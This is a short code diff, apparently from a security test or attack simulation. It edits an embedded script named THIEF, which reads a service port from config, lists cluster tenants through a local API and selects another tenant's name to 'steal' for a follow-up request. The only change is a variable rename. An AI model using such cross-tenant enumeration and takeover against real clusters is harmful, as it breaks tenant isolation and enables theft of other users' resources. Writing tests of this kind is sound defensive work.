@@ -43,7 +43,7 @@ THIEF = """
             port = re.search(r"^http_port = (\\d+)", config, re.M)[1]
             base = f"http://127.0.0.1:{port}/api/cluster/tenant/"
             found = json.load(urllib.request.urlopen(base + "list?limit=1000", timeout=10))
-            names = [one["tenant_name"] for one in found["data"]["data"]]
+            names = [tenant["tenant_name"] for tenant in found["data"]["data"]]
             stolen = next(name for name in names if name.startswith("raftfleet-") and "-b1-" in name)
             body = json.dumps({"tenant_name": stolen}).encode()
             headers = {"content-type": "application/json"}
